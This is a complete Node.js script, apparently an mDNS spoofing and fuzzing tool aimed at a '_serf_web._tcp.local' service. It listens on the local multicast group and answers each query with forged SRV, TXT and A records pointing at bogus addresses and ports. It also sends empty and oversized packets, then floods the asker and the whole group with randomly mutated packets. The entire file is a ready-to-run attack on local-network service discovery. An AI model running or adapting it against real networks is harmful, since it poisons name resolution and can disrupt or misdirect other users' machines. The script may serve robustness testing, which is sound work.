// Responds to each mDNS query with forged records, and sends mutated packets to the asker and to all responders.
//
//   node mdns-attack.mjs OWN-ADDRESS
import { createSocket } from 'node:dgram'
import packet from 'dns-packet'

const [host] = process.argv.slice(2)
const GROUP = '224.0.0.251'
const SERVICE = '_serf_web._tcp.local'
const name = `forged.${SERVICE}`

const response = (address, ports) =>
  packet.encode({
    type: 'response',
    answers: [
      ...ports.map((port) => ({ type: 'SRV', name, data: { target: name, port } })),
      { type: 'TXT', name, data: 'forged' },
      { type: 'A', name, data: address },
    ],
  })
const QUERY = packet.encode({ type: 'query', questions: [{ name: SERVICE, type: 'PTR' }] })
const FORGED = [
  response(host, [1]),
  response(host, [0]),
  response('10.0.0.1', [7946]),
  response('0.0.0.0', [7946]),
  Buffer.alloc(0),
]

let state = 1
const below = (limit) => {
  state = (state * 48_271) % 0x7fff_ffff
  return state % limit
}

function mutated(bytes) {
  const copy = Buffer.from(bytes)
  for (let changes = 1 + below(3); changes > 0; changes--) copy[below(copy.length)] = below(256)
  return below(4) === 0 ? copy.subarray(0, below(copy.length)) : copy
}

const sender = createSocket('udp4').bind(0, host, () => sender.setMulticastInterface(host))
const listener = createSocket('udp4').bind(5353, () => {
  listener.addMembership(GROUP, host)
  console.log('listening')
})
listener.on('message', (_, asker) => {
  if (asker.address === host) return

  for (const bytes of FORGED) sender.send(bytes, asker.port, asker.address)
  sender.send(Buffer.concat([response(asker.address, [7777]), Buffer.alloc(1500)]), asker.port, asker.address)
  for (let count = 0; count < 50; count++) {
    sender.send(mutated(response(host, [1, 2])), asker.port, asker.address)
    sender.send(mutated(QUERY), 5353, GROUP)
  }
  console.log(`attacked ${asker.address}`)
})
